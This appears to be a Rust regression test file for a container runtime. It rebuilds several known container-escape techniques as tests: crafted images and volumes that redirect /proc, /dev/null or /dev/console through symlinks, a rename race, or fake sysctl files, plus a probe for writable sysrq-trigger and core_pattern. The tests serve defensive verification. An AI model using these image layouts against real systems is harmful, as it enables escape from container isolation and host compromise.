//! Attacks in which an image or volume replaces the runtime's /proc, /sys or /dev. The symlinks are
//! relative, so they resolve the same way from any root.

use std::fs;
use std::os::unix::fs::symlink;
use std::path::Path;

use serde_json::json;

use super::fixture::Lab;

/// Script that reports protected files that are accessible in any visible procfs. It writes no data
/// and avoids /dev/null, which the attack may have replaced.
const PROBE_SCRIPT: &str = "for p in $(grep -E '^[^ ]+ [^ ]+ proc ' /proc/mounts | cut -d' ' -f2) /proc /x; do \
    for f in sysrq-trigger sys/kernel/core_pattern; do \
    ( : >>$p/$f ) 2>&1 && [ -e $p/self/stat ] && echo OPEN $p/$f; done; \
    grep -qs CPU0 $p/interrupts && echo SEEN $p/interrupts; done; true";

/// Extracts the exposed files from the output of [`PROBE_SCRIPT`].
fn exposed_files(text: &str) -> Option<String> {
    let found: Vec<&str> = text
        .lines()
        .filter(|line| line.starts_with("OPEN ") || line.starts_with("SEEN "))
        .collect();
    (!found.is_empty()).then(|| found.join(", "))
}

fn probe(lab: &Lab, attack: &str, options: &[&str], image: &str) {
    let output = lab.ctl(&[&["run", "--rm"], options, &[image, "sh", "-c", PROBE_SCRIPT]].concat());
    lab.record(attack, exposed_files(&output.stdout));
}

/// Creates fake versions of the sysctl files that the runtime writes in each new network namespace.
fn fake_sysctls(root: &Path, create: impl Fn(&Path)) {
    let dir = root.join("sys/net/ipv4");
    fs::create_dir_all(&dir).unwrap();
    for name in ["ip_unprivileged_port_start", "ping_group_range"] {
        create(&dir.join(name));
    }
}

/// CVE-2019-19921, CVE-2023-27561.
#[test]
fn proc_is_not_mounted_through_symlinks() {
    let Some(lab) = Lab::open() else { return };
    // The symlink resolves only until /dev is mounted. After that, masking would find nothing to
    // mask.
    let image = lab.image("link-dev", json!({}), |root| {
        fs::create_dir(root.join("dev")).unwrap();
        fs::create_dir(root.join("x")).unwrap();
        symlink("../x", root.join("dev/link")).unwrap();
        symlink("dev/link", root.join("proc")).unwrap();
    });
    probe(&lab, "CVE-2019-19921 via the image's /dev", &["--network", "host"], &image);
    // This symlink resolves to fake files once the volume is mounted.
    let image = lab.image("link-volume", json!({}), |root| {
        fs::create_dir(root.join("v")).unwrap();
        fs::create_dir(root.join("x")).unwrap();
        symlink("../x", root.join("v/proc")).unwrap();
        symlink("v/proc", root.join("proc")).unwrap();
    });
    let files = "mkdir -p /v/proc/sys/net/ipv4 && cd /v/proc/sys/net/ipv4 && \
                 touch ip_unprivileged_port_start ping_group_range";
    lab.run(&["-v", "shared:/v"], &["sh", "-c", files]);
    probe(&lab, "CVE-2023-27561 via a volume", &["-v", "shared:/v"], &image);
    lab.assert_outcomes();
}

/// The attack moves /proc to the working directory, where the runtime next looks for it.
#[test]
fn proc_stays_masked_when_moved() {
    let Some(lab) = Lab::open() else { return };
    let image = lab.image("moved", json!({"WorkingDir": "/x"}), |root| {
        // Overlayfs cannot rename a directory that comes from the image.
        let _ = fs::remove_dir(root.join("proc"));
    });
    let got =
        lab.race_overlay_rename(&[], &image, ("true", PROBE_SCRIPT), ["proc", "x"], exposed_files);
    lab.record("/proc renamed via a previous run's overlay", got);
    lab.assert_outcomes();
}

/// CVE-2019-16884, CVE-2025-52881: the image places its own files where the runtime writes to
/// /proc.
#[test]
fn proc_writes_cannot_be_redirected() {
    let Some(lab) = Lab::open() else { return };
    let volume = json!({"Volumes": {"/proc": {}}});
    let image = lab.image("volume-proc", volume.clone(), |root| {
        fake_sysctls(&root.join("proc"), |path| fs::write(path, "").unwrap());
        fs::create_dir(root.join("proc/self")).unwrap();
        fs::write(root.join("proc/self/oom_score_adj"), "fake").unwrap();
    });
    let adjust = ["run", "--rm", "--oom-score-adj", "500", &image];
    let output = lab.ctl(&[&adjust[..], &["ls", "/proc"]].concat());
    lab.record("CVE-2019-16884", (output.stdout == "self\nsys\n").then_some(output.stdout));

    let image = lab.image("volume-links", volume, |root| {
        fs::write(root.join("written"), "").unwrap();
        fake_sysctls(&root.join("proc"), |path| symlink("../../../../written", path).unwrap());
    });
    let output = lab.ctl(&["run", "--rm", &image, "cat", "/written"]);
    let got = (!output.stdout.trim().is_empty()).then_some(output.stdout);
    lab.record("CVE-2025-52881", got);
    lab.assert_outcomes();
}

/// CVE-2025-31133: the container supplies the /dev/null that is used to mask paths.
#[test]
fn container_cannot_choose_mask_source() {
    let Some(lab) = Lab::open() else { return };
    let image = lab.image("volume-dev", json!({"Volumes": {"/dev": {}}}), |root| {
        fs::create_dir(root.join("dev")).unwrap();
        symlink("../proc/interrupts", root.join("dev/null")).unwrap();
    });
    probe(&lab, "CVE-2025-31133", &[], &image);
    lab.assert_outcomes();
}

/// CVE-2025-52565: /dev/console must be the container's PTY, even if its path is swapped for a
/// procfs file that is not yet read-only.
#[test]
fn console_cannot_be_swapped_for_procfs_file() {
    let Some(lab) = Lab::open() else { return };
    // Devpts is mounted on one of two directories that keep swapping names.
    let links = "mkdir /v/pts /v/other && for f in pts other; do for n in $(seq 0 9); do \
                 ln -s ../../proc/sys/kernel/core_pattern /v/$f/$n; done; done";
    lab.run(&["-v", "dev:/v"], &["sh", "-c", links]);
    let terminals = ["--opt", "type=devpts", "--opt", "device=devpts", "terminals"];
    lab.agent.must(&[&["volume", "create"][..], &terminals].concat());
    let swap = ["attacker", "swap", "/v/pts", "/v/other", "1000000000"];
    lab.start("other", &["-v", "dev:/v"], &swap);
    let options = ["-t", "-v", "dev:/dev", "-v", "terminals:/dev/pts"];
    let script = "grep -q ' /dev/console .* - proc ' /proc/self/mountinfo && : >>/dev/console && \
                echo OPEN /dev/console";
    let mut got = None;
    for _ in 0..lab.starts() {
        got = exposed_files(&lab.run(&options, &["sh", "-c", script]).stdout);
        if got.is_some() {
            break;
        }
    }
    lab.record("CVE-2025-52565", got);
    lab.assert_outcomes();
}
